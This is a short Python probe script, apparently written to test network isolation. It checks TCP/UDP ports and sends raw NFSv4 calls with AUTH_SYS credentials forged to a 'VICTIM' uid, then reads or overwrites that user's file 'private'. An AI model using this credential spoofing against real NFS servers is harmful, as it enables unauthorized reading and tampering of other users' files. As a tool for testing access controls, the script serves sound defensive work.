"""Prints one line for each argument: the answer, or the name of the error.

An argument is "ACTION HOST TARGET [SOURCE_PORT]". For tcp and udp, the target is a port. For read and write, it is
an NFSv4 export (RFC 7530), and the request claims to come from the owner of the file "private".
"""

import errno
import socket
import struct
import sys

VICTIM = 4242
PUTROOTFH, LOOKUP, READ, WRITE = 24, 15, 25, 38


def words(*numbers):
    return struct.pack(f">{len(numbers)}I", *numbers)


def opaque(data):
    return words(len(data)) + data + bytes(-len(data) % 4)


def nfs(connection, action, export):
    state_and_offset = bytes(24)
    read = words(READ) + state_and_offset + words(8)
    write = words(WRITE) + state_and_offset + words(2) + opaque(b"replaced")
    lookups = b"".join(words(LOOKUP) + opaque(name) for name in (export.encode(), b"private"))
    credentials = words(1) + opaque(words(0, 0, VICTIM, VICTIM, 0))
    call = words(1, 0, 2, 100003, 4, 1) + credentials + words(0, 0)
    call += words(0, 0, 4, PUTROOTFH) + lookups + (read if action == "read" else write)
    connection.sendall(words(1 << 31 | len(call)) + call)
    stream = connection.makefile("rb")
    reply = stream.read(int.from_bytes(stream.read(4)[1:], "big"))
    if any(reply[8:28]):
        return "denied"
    return reply[-8:].decode() if action == "read" else "written"


def probe(action, host, target, source="0"):
    family = socket.AF_INET6 if ":" in host else socket.AF_INET
    with socket.socket(family, socket.SOCK_DGRAM if action == "udp" else socket.SOCK_STREAM) as connection:
        connection.settimeout(20)
        # Closing with a reset frees the source port at once.
        connection.setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack("ii", 1, 0))
        connection.bind(("", int(source)))
        connection.connect((host, int(target) if target.isdigit() else 2049))
        if action == "udp":
            connection.send(words(1, 0, 2, 100003, 4, 0, 0, 0, 0, 0))
            connection.recv(100)
        return "open" if target.isdigit() else nfs(connection, action, target)


for argument in sys.argv[1:]:
    try:
        print(probe(*argument.split()))
    except OSError as error:
        print(errno.errorcode.get(error.errno, error))
